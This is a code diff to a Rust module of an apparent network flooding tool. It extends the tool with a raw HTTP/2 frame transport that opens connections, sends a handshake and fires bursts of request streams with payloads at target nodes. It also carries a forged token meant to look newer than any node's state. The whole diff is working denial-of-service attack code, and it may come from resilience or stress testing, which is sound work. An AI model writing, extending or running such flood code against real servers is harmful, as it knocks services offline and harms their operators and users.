@@ -2,6 +2,7 @@
 //! responses after a handshake.
 
 use super::flood::{Caller, Ending, Flood, Head, Reading, Transport};
+use super::http2::{self, Framing};
 use super::payload::SERIAL;
 use super::{block_on, frames, size};
 use futures_util::future::join_all;
@@ -36,9 +37,6 @@ const FREEZE_AFTER: Duration = Duration::from_millis(700);
 
 /// The concurrent handshakes of a flood. With more, few would finish within the attack.
 const HANDSHAKES_MAX: usize = 32;
-
-/// How much earlier the floods with few connections begin.
-const HEAD_START: Duration = Duration::from_millis(500);
 
 /// Well-formed, and claims to be newer than any node's state.
 const FORGED_TOKEN: &str =
@@ -117,10 +115,7 @@ impl Sender {
         for node in sender.flood.nodes.clone().cycle().take(sender.flood.connections) {
             let (sender, mut connecting) = (sender.clone(), Some(connecting.clone()));
             spawn_local(async move {
-                // A flood of handshakes must not keep the other floods from connecting.
-                if sender.flood.connections > HANDSHAKES_MAX {
-                    sleep(HEAD_START).await;
-                }
+                sleep(sender.flood.delay).await;
                 loop {
                     let address = &sender.target.addresses[node];
                     let connected = sender.connect(address).await;
@@ -159,7 +154,7 @@ impl Sender {
         let _handshake = self.handshakes.acquire().await?;
         let mut stream = match (self.target.tls.clone(), &self.flood.transport) {
             (None, _) => Stream::plain(TcpStream::connect(address).await?),
-            (Some(mut tls), Transport::Http2(_)) => {
+            (Some(mut tls), Transport::Http2(_) | Transport::Frames(..)) => {
                 tls.call(format!("http://{address}").parse()?).await?.into_inner()
             }
             (Some(tls), _) => tls.connect(TcpStream::connect(address).await?, address).await?,
@@ -220,10 +215,13 @@ impl Sender {
         chunk
     }
 
-    /// The sending half of HTTP/1.1 and WebSocket.
+    /// The sending half of every transport that uses no library.
     async fn write_bursts(&self, mut socket: impl AsyncWrite + Unpin, address: &str) -> Attempt {
         let Flood { transport, payload, burst, ending, .. } = &self.flood;
         let (requests, messages) = match transport {
+            Transport::Frames(head, framing) => {
+                return self.write_frames(socket, address, head, framing).await;
+            }
             Transport::Http1(head) if !head.is_streaming => (*burst, 1),
             _ => (1, *burst),
         };
@@ -248,6 +246,40 @@ impl Sender {
                     // Otherwise a few connections would take all the time, to fill kernel buffers.
                     tokio::task::yield_now().await;
                 }
+            }
+            socket.flush().await?;
+            self.wait_for_next_burst().await;
+        }
+    }
+
+    async fn write_frames(
+        &self,
+        mut socket: impl AsyncWrite + Unpin,
+        address: &str,
+        head: &Head,
+        framing: &Framing,
+    ) -> Attempt {
+        socket.write_all(&http2::handshake()).await?;
+        let mut streams = (1..).step_by(2);
+        loop {
+            for stream in streams.by_ref().take(self.flood.streams) {
+                let (target, others) = self.head(head);
+                let pseudo = [
+                    (":method", head.method),
+                    (":scheme", "http"),
+                    (":authority", address),
+                    (":path", &target),
+                ];
+                let headers =
+                    [&pseudo.map(|(name, value)| (name, value.to_owned()))[..], &others].concat();
+                let (mut message, mut body) = (self.flood.payload.take(1), Vec::new());
+                while !message.is_empty() && body.len() < http2::BODY_BYTES_MAX {
+                    body.extend_from_slice(&self.flood.payload.chunk(&mut message));
+                }
+                let call = framing.call(stream, &headers, &body);
+                socket.write_all(&call).await?;
+                self.sent.update(|sent| sent + call.len());
+                tokio::task::yield_now().await;
             }
             socket.flush().await?;
             self.wait_for_next_burst().await;
